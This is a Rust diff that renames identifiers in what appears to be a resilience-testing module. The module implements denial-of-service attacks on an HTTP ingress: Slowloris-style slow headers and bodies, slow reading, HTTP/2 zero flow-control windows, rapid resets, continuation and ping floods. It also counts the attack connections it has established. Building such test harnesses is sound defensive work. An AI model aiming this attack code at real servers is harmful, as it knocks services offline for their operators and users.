@@ -22,7 +22,7 @@ pub enum Attack {
     /// Requests large responses and never reads them.
     SlowReading,
     /// Opens HTTP/2 streams with a flow-control window of zero.
-    ShutWindows,
+    ClosedWindows,
     /// Sends one request per connection and leaves the connection open.
     Idle,
     /// Sends an endless request head.
@@ -43,14 +43,14 @@ pub const LARGE_PAGE: usize = 256 << 10;
 pub const LARGE_PAGE_PATH: &str = "/large";
 
 /// The delay before an attacker reconnects.
-const PAUSE: Duration = Duration::from_millis(20);
+const RECONNECT_DELAY: Duration = Duration::from_millis(20);
 
 impl Attack {
     pub const ALL: [Self; 9] = [
         Self::SlowHeads,
         Self::SlowBodies,
         Self::SlowReading,
-        Self::ShutWindows,
+        Self::ClosedWindows,
         Self::Idle,
         Self::HugeHeads,
         Self::RapidResets,
@@ -63,7 +63,7 @@ impl Attack {
             Self::SlowHeads => "slow-heads",
             Self::SlowBodies => "slow-bodies",
             Self::SlowReading => "slow-reading",
-            Self::ShutWindows => "shut-windows",
+            Self::ClosedWindows => "closed-windows",
             Self::Idle => "idle",
             Self::HugeHeads => "huge-heads",
             Self::RapidResets => "rapid-resets",
@@ -73,9 +73,9 @@ impl Attack {
     }
 
     /// Returns the attack with this name.
-    pub fn named(name: &str) -> Result<Self> {
+    pub fn from_name(name: &str) -> Result<Self> {
         let found = Self::ALL.into_iter().find(|attack| attack.name() == name);
-        found.with_context(|| format!("no attack is called {name:?}"))
+        found.with_context(|| format!("unknown attack {name:?}"))
     }
 
     /// Returns the number of connections that the attack opens.
@@ -85,7 +85,7 @@ impl Attack {
             Self::SlowHeads => 1_000,
             Self::SlowBodies | Self::SlowReading => 200,
             // Each connection has 100 streams.
-            Self::ShutWindows => 20,
+            Self::ClosedWindows => 20,
             // Each connection sends as fast as the ingress reads.
             Self::HugeHeads | Self::RapidResets | Self::Continuations | Self::Pings => 8,
         }
@@ -93,9 +93,9 @@ impl Attack {
 
     /// Returns the interval between new connections. Without it, a small machine would measure the
     /// CPU cost of connecting instead of the effect of the attack.
-    fn step(self) -> Duration {
+    fn connect_interval(self) -> Duration {
         match self {
-            Self::ShutWindows => Duration::from_millis(50),
+            Self::ClosedWindows => Duration::from_millis(50),
             Self::Idle => Duration::from_micros(500),
             _ => Duration::from_millis(2),
         }
@@ -112,25 +112,25 @@ impl Attack {
 
     /// Runs the attack until the future is dropped. Counts established connections in
     /// `established`.
-    pub async fn go_on(self, address: SocketAddr, host: &str, standing: Arc<AtomicUsize>) {
+    pub async fn run(self, address: SocketAddr, host: &str, established: Arc<AtomicUsize>) {
         let mut attackers = JoinSet::new();
-        let mut steps = tokio::time::interval(self.step());
+        let mut steps = tokio::time::interval(self.connect_interval());
         for _ in 0..self.connections() {
             steps.tick().await;
-            let (host, standing) = (host.to_owned(), Arc::clone(&standing));
+            let (host, established) = (host.to_owned(), Arc::clone(&established));
             attackers.spawn(async move {
-                let mut pace = tokio::time::interval(PAUSE);
+                let mut pace = tokio::time::interval(RECONNECT_DELAY);
                 pace.set_missed_tick_behavior(MissedTickBehavior::Delay);
-                let mut first = Some(standing);
+                let mut first = Some(established);
                 loop {
                     pace.tick().await;
-                    let Ok(stream) = self.begin(address, &host).await else {
+                    let Ok(stream) = self.connect(address, &host).await else {
                         continue;
                     };
-                    if let Some(standing) = first.take() {
-                        standing.fetch_add(1, Ordering::Relaxed);
+                    if let Some(established) = first.take() {
+                        established.fetch_add(1, Ordering::Relaxed);
                     }
-                    drop(self.keep_on(stream, &host).await);
+                    drop(self.continue_attack(stream, &host).await);
                 }
             });
         }
@@ -138,10 +138,10 @@ impl Attack {
     }
 
     /// Connects and sends the first bytes.
-    async fn begin(self, address: SocketAddr, host: &str) -> Result<TcpStream> {
+    async fn connect(self, address: SocketAddr, host: &str) -> Result<TcpStream> {
         let socket = TcpSocket::new_v4()?;
         socket.bind((IpAddr::V4(SOURCE), 0).into())?;
-        if matches!(self, Self::SlowReading | Self::ShutWindows) {
+        if matches!(self, Self::SlowReading | Self::ClosedWindows) {
             socket.set_recv_buffer_size(4 << 10)?;
         }
         let mut stream = socket.connect(address).await?;
@@ -155,12 +155,12 @@ impl Attack {
                 format!("GET {LARGE_PAGE_PATH} HTTP/1.1\r\nHost: {host}\r\n\r\n").into_bytes()
             }
             // The ingress responds itself and keeps the connection open.
-            Self::Idle => b"GET / HTTP/1.1\r\nHost: nobody\r\n\r\n".to_vec(),
+            Self::Idle => b"GET / HTTP/1.1\r\nHost: unknown\r\n\r\n".to_vec(),
             Self::HugeHeads => b"GET / HTTP/1.1\r\n".to_vec(),
-            Self::ShutWindows => {
+            Self::ClosedWindows => {
                 // SETTINGS_INITIAL_WINDOW_SIZE of 0.
-                let shut = frame(4, 0, 0, &[0, 4, 0, 0, 0, 0]);
-                [PREFACE, &shut].concat()
+                let zero_window = frame(4, 0, 0, &[0, 4, 0, 0, 0, 0]);
+                [PREFACE, &zero_window].concat()
             }
             Self::RapidResets | Self::Continuations | Self::Pings => {
                 [PREFACE, &frame(4, 0, 0, &[])].concat()
@@ -174,18 +174,18 @@ impl Attack {
     }
 
     /// Continues the attack until the connection ends.
-    async fn keep_on(self, mut stream: TcpStream, host: &str) -> Result<()> {
+    async fn continue_attack(self, mut stream: TcpStream, host: &str) -> Result<()> {
         match self {
-            Self::SlowHeads | Self::SlowBodies => drip(&mut stream).await,
+            Self::SlowHeads | Self::SlowBodies => send_slowly(&mut stream).await,
             Self::SlowReading => std::future::pending().await,
-            Self::ShutWindows => {
+            Self::ClosedWindows => {
                 let head = head(host, LARGE_PAGE_PATH);
                 let streams = (0..100).map(|turn| frame(1, 5, 2 * turn + 1, &head));
                 stream
                     .write_all(&streams.collect::<Vec<_>>().concat())
                     .await?;
                 // Acknowledging pings keeps the connection alive.
-                answering_pings(&mut stream).await
+                acknowledge_pings(&mut stream).await
             }
             Self::Idle => {
                 stream.read_to_end(&mut Vec::new()).await?;
@@ -228,20 +228,33 @@ pub fn connections_at(port: u16) -> Result<usize> {
     let local = format!(":{port:04X}");
     // The file lists addresses in native byte order.
     let source = format!("{:08X}:", u32::from_ne_bytes(SOURCE.octets()));
-    let of_attack = |line: &&str| {
+    let is_attack = |line: &&str| {
         let fields: Vec<_> = line.split_whitespace().collect();
-        let [_, here, there, _, _, _, _, _, _, inode, ..] = fields.as_slice() else {
+        let [
+            _,
+            local_address,
+            remote_address,
+            _,
+            _,
+            _,
+            _,
+            _,
+            _,
+            inode,
+            ..,
+        ] = fields.as_slice()
+        else {
             return false;
         };
-        here.ends_with(&local) && there.starts_with(&source) && *inode != "0"
+        local_address.ends_with(&local) && remote_address.starts_with(&source) && *inode != "0"
     };
-    Ok(table.lines().filter(of_attack).count())
+    Ok(table.lines().filter(is_attack).count())
 }
 
 const PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n";
 
 /// Sends one byte per second until the connection is closed.
-async fn drip(stream: &mut TcpStream) -> Result<()> {
+async fn send_slowly(stream: &mut TcpStream) -> Result<()> {
     let mut pace = tokio::time::interval(Duration::from_secs(1));
     loop {
         pace.tick().await;
@@ -250,7 +263,7 @@ async fn drip(stream: &mut TcpStream) -> Result<()> {
 }
 
 /// Reads frames and acknowledges only pings and settings.
-async fn answering_pings(stream: &mut TcpStream) -> Result<()> {
+async fn acknowledge_pings(stream: &mut TcpStream) -> Result<()> {
     loop {
         let mut header = [0; 9];
         stream.read_exact(&mut header).await?;
@@ -260,7 +273,7 @@ async fn answering_pings(stream: &mut TcpStream) -> Result<()> {
         match (header[3], header[4]) {
             (6, 0) => stream.write_all(&frame(6, 1, 0, &payload)).await?,
             (4, 0) => stream.write_all(&frame(4, 1, 0, &[])).await?,
-            (7, _) => bail!("sent away"),
+            (7, _) => bail!("received GOAWAY"),
             _ => {}
         }
     }
